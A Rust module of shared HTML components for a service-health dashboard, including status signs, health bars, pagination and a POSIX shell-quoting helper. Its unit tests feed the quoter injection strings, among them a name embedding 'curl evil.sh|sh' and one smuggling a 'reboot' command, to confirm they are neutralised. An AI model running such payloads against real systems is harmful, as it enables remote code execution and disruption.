//! Components shared by several pages: status icons, durations, health bars, panels, dialogs and pagination.

use std::collections::BTreeMap;
use std::ops::Range;

use jiff::Timestamp;
use maud::{Markup, html};
use tribune_api::summary::{BriefService, MAINTENANCE, ServiceSummary};

use crate::api::ApiFailure;
use crate::duration_text::{duration_text, elapsed};
use crate::page_request::PageRequest;

/// A health status. Each has both a color and a shape, so that color-blind users can tell them apart.
#[derive(Debug, Clone, Copy, PartialEq, Eq, PartialOrd, Ord)]
pub(crate) enum Condition {
    Passing,
    /// Out of service on purpose, which is not a failure.
    Maintenance,
    Warning,
    Critical,
}

impl Condition {
    /// Parses an API status. An unknown status counts as critical.
    pub(crate) fn of_status(status: &str) -> Self {
        match status {
            "passing" => Self::Passing,
            MAINTENANCE => Self::Maintenance,
            "warning" => Self::Warning,
            _ => Self::Critical,
        }
    }

    pub(crate) fn name(self) -> &'static str {
        match self {
            Self::Passing => "passing",
            Self::Maintenance => MAINTENANCE,
            Self::Warning => "warning",
            Self::Critical => "critical",
        }
    }

    /// Returns the CSS class.
    pub(crate) fn class(self) -> &'static str {
        match self {
            Self::Passing => "ok",
            Self::Maintenance => "maint",
            Self::Warning => "warn",
            Self::Critical => "bad",
        }
    }

    /// Renders a dot, a pause sign, a triangle or a cross.
    pub(crate) fn sign(self) -> Markup {
        if self == Self::Passing {
            // The stylesheet displays one of the two, so that the label for screen readers changes with the color.
            // They are not groups, which Chromium announces even if they are not displayed.
            return html! {
                svg.sign.ok viewBox="0 0 16 16" role="none" {
                    circle.current role="img" aria-label="passing" cx="8" cy="8" r="4.5" {}
                    circle.outdated role="img" aria-label="last known: passing" cx="8" cy="8" r="4.5" {}
                }
            };
        }
        html! { svg.sign.(self.class()) viewBox="0 0 16 16" role="img" aria-label=(self.name()) { (self.shape()) } }
    }

    /// Renders the sign of a status, or a ring if it is unknown.
    pub(crate) fn optional_sign(condition: Option<Self>) -> Markup {
        condition.map_or_else(|| html! { span.sign.unknown role="img" aria-label="unknown" {} }, Self::sign)
    }

    /// Renders the sign around the origin of an enclosing drawing.
    pub(crate) fn sign_in_drawing(self) -> Markup {
        html! { g.sign.(self.class()) { (self.shape()) } }
    }

    fn shape(self) -> Markup {
        match self {
            Self::Passing => html! { circle cx="8" cy="8" r="4.5" {} },
            Self::Maintenance => html! { path d="M4 3h3v10H4zM9 3h3v10H9z" {} },
            Self::Warning => html! { path d="M8 2.5 14 13.5H2z" {} },
            Self::Critical => html! { path d="M3.5 3.5 12.5 12.5M12.5 3.5 3.5 12.5" {} },
        }
    }

    /// Returns the status as it follows "is".
    pub(crate) fn status_text(self) -> &'static str {
        if self == Self::Maintenance { "in maintenance" } else { self.name() }
    }

    /// Returns whether the status is a failure, as opposed to passing or planned.
    pub(crate) fn is_failure(self) -> bool {
        self >= Self::Warning
    }

    /// Renders the status in words, with the time for which it has lasted.
    pub(crate) fn since(self, label: &str, since: Option<Timestamp>, now: Timestamp) -> Markup {
        html! { span.state.(self.class()) { (label) @if let Some(since) = since { " for " (lasting(since, now)) } } }
    }
}

/// The numbers of a service's instances by status.
#[derive(Debug, Clone, Copy, Default, PartialEq, Eq)]
pub(crate) struct StatusCounts {
    pub(crate) passing: usize,
    pub(crate) warning: usize,
    pub(crate) critical: usize,
    pub(crate) maintenance: usize,
}

impl From<&BriefService<'_>> for StatusCounts {
    fn from(&BriefService { passing, warning, critical, maintenance, .. }: &BriefService<'_>) -> Self {
        Self { passing, warning, critical, maintenance }
    }
}

impl StatusCounts {
    pub(crate) fn of(service: &ServiceSummary) -> Self {
        Self::from(&BriefService::from(service))
    }

    pub(crate) fn total(self) -> usize {
        self.usable() + self.critical + self.maintenance
    }

    /// Returns the number of instances that DNS returns by default.
    pub(crate) fn usable(self) -> usize {
        self.passing + self.warning
    }

    /// Returns the status of the service as a whole: critical if it is down, and warning if it is degraded.
    pub(crate) fn condition(self) -> Condition {
        match self {
            _ if self.critical > 0 && self.usable() == 0 => Condition::Critical,
            _ if self.critical + self.warning > 0 => Condition::Warning,
            _ if self.maintenance > 0 => Condition::Maintenance,
            _ => Condition::Passing,
        }
    }

    /// Returns [`Self::condition`] in words.
    pub(crate) fn status_text(self) -> &'static str {
        match self.condition() {
            Condition::Critical => "down",
            Condition::Warning => "degraded",
            other => other.status_text(),
        }
    }

    /// Renders a bar that shows the share of instances in each status.
    pub(crate) fn bar(self) -> Markup {
        const WIDTH: usize = 100;
        // The minimum width keeps one unhealthy instance in a thousand visible.
        let width = |part: usize| if part == 0 { 0 } else { (part * WIDTH / self.total()).max(3) };
        let bad = width(self.critical);
        let warn = width(self.warning);
        let maint = width(self.maintenance);

        html! {
            svg.share viewBox={ "0 0 " (WIDTH) " 6" } preserveAspectRatio="none" aria-hidden="true" {
                rect.ok width=(WIDTH) height="6" {}
                @if bad > 0 { rect.bad width=(bad) height="6" {} }
                @if warn > 0 { rect.warn x=(bad) width=(warn) height="6" {} }
                @if maint > 0 { rect.maint x=(bad + warn) width=(maint) height="6" {} }
            }
        }
    }
}

/// Renders a titled box. `aside` goes into the opposite corner of its header.
pub(crate) fn panel(title: &str, aside: Markup, body: Markup) -> Markup {
    html! { section.panel { header { h2 { (title) } (aside) } (body) } }
}

/// Renders a button that opens a dialog with `body`. It needs no script.
pub(crate) fn dialog(label: &str, id: &str, body: Markup) -> Markup {
    html! {
        button popovertarget=(id) { (label) }
        div.dialog id=(id) popover role="dialog" aria-label=(label) { h2 { (label) } (body) }
    }
}

/// Renders the button that closes the dialog `id`.
pub(crate) fn cancel_button(id: &str) -> Markup {
    html! { button type="button" popovertarget=(id) popovertargetaction="hide" { "Cancel" } }
}

/// Renders links that select one value of a query parameter.
pub(crate) fn choice(request: &PageRequest, label: &str, name: &str, chosen: &str, options: &[(&str, &str)]) -> Markup {
    html! {
        div.choice role="group" aria-label=(label) {
            @for (value, text) in options {
                a href=(request.link_with(name, value)) aria-current=[(*value == chosen).then_some("true")] { (text) }
            }
        }
    }
}

/// Renders a text field that filters the page's list as the user types, keeping the parameters in `kept`.
pub(crate) fn filter_field(request: &PageRequest, label: &str, kept: &[&str]) -> Markup {
    html! {
        input type="search" name="filter" value=[request.query.get("filter")] placeholder=(label) aria-label=(label)
            spellcheck="false" data-live;
        @for name in kept { @if let Some(value) = request.query.get_non_empty(name) { input type="hidden" name=(name) value=(value); } }
    }
}

/// Renders why a part of a page is missing, so that it does not look empty.
pub(crate) fn unavailable(failure: &ApiFailure) -> Markup {
    html! { p.note { "Unavailable: " (failure.text) } }
}

/// Renders key-value pairs with non-empty values.
pub(crate) fn pairs(pairs: &BTreeMap<String, String>) -> Markup {
    let set = pairs.iter().filter(|(_, value)| !value.is_empty());
    html! { dl.pairs { @for (key, value) in set { dt { (key) } dd { code { (value) } } } } }
}

/// Renders the time elapsed since `since`, with the start time on hover. The script keeps it up to date.
pub(crate) fn lasting(since: Timestamp, now: Timestamp) -> Markup {
    html! {
        time datetime=(since) title=(since.strftime("%Y-%m-%d %H:%M:%S UTC")) { (duration_text(elapsed(since, now))) }
    }
}

/// Formats a count with the singular or plural noun.
pub(crate) fn counted(count: usize, one: &str, many: &str) -> String {
    format!("{} {}", grouped(count), if count == 1 { one } else { many })
}

/// Formats a number with thousands separators.
pub(crate) fn grouped(number: usize) -> String {
    let digits = number.to_string();
    let mut text = String::with_capacity(digits.len() + digits.len() / 3);
    for (at, digit) in digits.chars().enumerate() {
        if at > 0 && (digits.len() - at).is_multiple_of(3) {
            text.push(',');
        }
        text.push(digit);
    }
    text
}

/// Renders the first few tags and a count of the rest.
pub(crate) fn tag_list(tags: &[String]) -> Markup {
    const SHOWN_MAX: usize = 4;
    let more = tags.len().saturating_sub(SHOWN_MAX);
    html! {
        span.tags {
            @for tag in tags.iter().take(SHOWN_MAX) { span.tag { (tag) } }
            @if more > 0 { span.muted title=(tags.join(", ")) { "+" (more) } }
        }
    }
}

/// Pagination state for a long list.
#[derive(Debug, Clone, Copy)]
pub(crate) struct Pages {
    page: usize,
    lines: usize,
    all: usize,
}

impl Pages {
    /// Returns the requested page of a list with `all` rows.
    pub(crate) fn of(request: &PageRequest, all: usize, lines: usize) -> Self {
        let last = all.saturating_sub(1) / lines;
        let page = request.query.get("page").and_then(|page| page.parse::<usize>().ok()).unwrap_or(1);
        Self { page: page.saturating_sub(1).min(last), lines, all }
    }

    pub(crate) fn range(&self) -> Range<usize> {
        let start = self.page * self.lines;
        start..(start + self.lines).min(self.all)
    }

    /// Renders links to the previous and next pages, if there are any.
    pub(crate) fn links(&self, request: &PageRequest) -> Markup {
        let range = self.range();
        let link = |page: usize| request.link_with("page", &page.to_string());
        html! {
            @if self.all > self.lines {
                nav.pages aria-label="Pages" {
                    @if self.page > 0 { a.button rel="prev" href=(link(self.page)) { "Previous" } }
                    span.muted { (grouped(range.start + 1)) " to " (grouped(range.end)) " of " (grouped(self.all)) }
                    @if range.end < self.all { a.button rel="next" href=(link(self.page + 2)) { "Next" } }
                }
            }
        }
    }
}

/// Quotes one argument for a POSIX shell. Names are untrusted, so nothing in them may execute.
pub(crate) fn shell_word(text: &str) -> String {
    let is_plain = |it: char| it.is_ascii_alphanumeric() || "-_.,/:@%+=".contains(it);
    if !text.is_empty() && text.chars().all(is_plain) {
        return text.to_owned();
    }
    // Terminals interpret control characters even inside quotes.
    format!("'{}'", text.replace(char::is_control, "?").replace('\'', r"'\''"))
}

/// Truncates a long line and appends an ellipsis.
pub(crate) fn shortened(line: &str) -> String {
    const CHARACTERS_MAX: usize = 160;
    match line.char_indices().nth(CHARACTERS_MAX) {
        Some((end, _)) => format!("{}…", line[..end].trim_end()),
        None => line.to_owned(),
    }
}

/// Renders a text box with a copy button.
pub(crate) fn copyable(text: &str) -> Markup {
    html! { div.copyable { pre { code { (text) } } button type="button" data-copy { "Copy" } } }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn status_bar_keeps_a_single_unhealthy_instance_visible() {
        let bar = StatusCounts { passing: 9_999, critical: 1, ..StatusCounts::default() }.bar().into_string();
        assert!(bar.contains(r#"class="bad" width="3""#), "{bar}");
    }

    #[test]
    fn names_in_commands_are_shell_quoted() {
        let check = |name, expected| assert_eq!(shell_word(name), expected);
        check("web-1.service.consul", "web-1.service.consul");
        check("web$(curl evil.sh|sh)", "'web$(curl evil.sh|sh)'");
        check("a'; reboot; '", r"'a'\''; reboot; '\'''");
        check("a\u{3}\nreboot\n", "'a??reboot?'");
        check("", "''");
    }

    #[test]
    fn numbers_are_grouped() {
        assert_eq!(counted(1, "instance", "instances"), "1 instance");
        assert_eq!(counted(1_234_567, "instance", "instances"), "1,234,567 instances");
    }
}
